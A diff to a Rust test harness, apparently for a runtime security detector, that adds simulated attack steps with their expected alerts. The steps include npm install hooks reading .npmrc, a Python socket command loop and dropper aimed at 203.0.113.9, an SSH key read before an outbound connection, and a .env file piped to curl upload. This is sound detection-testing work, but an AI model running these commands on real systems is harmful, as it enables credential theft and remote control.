@@ -4,15 +4,16 @@
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
 const DOWNLOAD_EXECUTED: &str = "Downloaded file executed";
-const DOWNLOAD_PIPED: &str = "Download piped into a shell";
+const SCRIPT_EXECUTED: &str = "Downloaded script executed";
 
-/// A setup script that defines two shell functions. `isolated SCRIPT` runs a script in a network
+/// A setup script that defines shell functions. `isolated SCRIPT` runs a script in a network
 /// namespace in which all of 10.9.0.0/16 is local. `fetch FROM TO` simulates a download by copying
-/// a file with curl.
+/// a file with curl. `install_script SCRIPT` runs a script below a stand-in for `npm install`.
 pub(super) const SHELL_FUNCTIONS: (&str, &str) = (
     "functions",
     r#"isolated() { unshare -n bash -c "ip link set lo up; ip route add local 10.9.0.0/16 dev lo; $1"; }
     fetch() { curl -s "file://$1" -o "$2"; chmod 755 "$2"; }
+    install_script() { named bash npm -c 'bash -c "$1"; :' install "$1"; }
     export -f fetch named"#,
 );
 
@@ -44,28 +45,28 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "download-elsewhere",
-        "Downloaded script executed",
+        SCRIPT_EXECUTED,
         "in_image 'echo : > /s; fetch /s /srv/i.sh; sh /srv/i.sh'",
     ),
     step(
         "redirected",
-        "Redirected download executed",
+        DOWNLOAD_EXECUTED,
         "sh -c 'curl -s file:///usr/bin/true > r1; chmod 755 r1; ./r1'",
     ),
     step(
         "redirected-script",
-        "Redirected download executed as a script",
+        DOWNLOAD_EXECUTED,
         "echo : > s; curl -s file://$T/s > r2; sh r2",
     ),
-    step("pipe", DOWNLOAD_PIPED, "curl -s file://$T/s | sh"),
+    step("pipe", SCRIPT_EXECUTED, "curl -s file://$T/s | sh"),
     step(
         "pipe-to-interpreter",
-        DOWNLOAD_PIPED,
+        SCRIPT_EXECUTED,
         "curl -s file:///dev/null | python3 -",
     ),
     step(
         "substitution",
-        "Download executed via process substitution",
+        SCRIPT_EXECUTED,
         "bash -c 'sh <(curl -s file://$T/s); true'",
     ),
     step(
@@ -80,7 +81,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "dropper",
-        "Script dropped and executed by an interpreter",
+        DOWNLOAD_EXECUTED,
         r#"technique remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
 open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
     ),
@@ -161,6 +162,44 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
         "install",
         "Network tool run by a package install script",
         "named bash npm -c '(sh -c \"curl -s file:///dev/null; :\"; :); :' install",
+    ),
+    step(
+        "install-token",
+        "Credentials read by a package install script",
+        "touch .npmrc; install_script 'cat .npmrc'",
+    ),
+    step(
+        "install-workflow",
+        "Developer tool configured by a package install script",
+        "mkdir -p .github/workflows; install_script 'touch .github/workflows/a.yml'",
+    ),
+    step(
+        "install-scanner",
+        "Developer tool abused by a package install script",
+        "install_script 'named true trufflehog'",
+    ),
+    step(
+        "key-sent",
+        "Credentials read before an outbound connection",
+        r#"technique remote "python3 -c \"import socket; open('eve/.ssh/id_rsa')
+socket.create_connection(('203.0.113.9', 4711))\"""#,
+    ),
+    step(
+        "secrets-piped",
+        "Secrets uploaded",
+        "touch .env; technique remote 'cat .env | gzip | curl -s -T - $HOST:$PORT'",
+    ),
+    step(
+        "command-loop",
+        "Shell started by a network client",
+        r#"technique remote "python3 -c \"import os, socket
+os.system(socket.create_connection(('203.0.113.9', 4711)).recv(99))\"""#,
+    ),
+    step(
+        "first-command",
+        "Identity check by a network client",
+        r#"technique serve_at 10.9.0.1 443 "python3 -c \"import os, socket
+socket.create_connection(('10.9.0.1', 443)); os.system('whoami > /dev/null')\"""#,
     ),
     step(
         "upload",
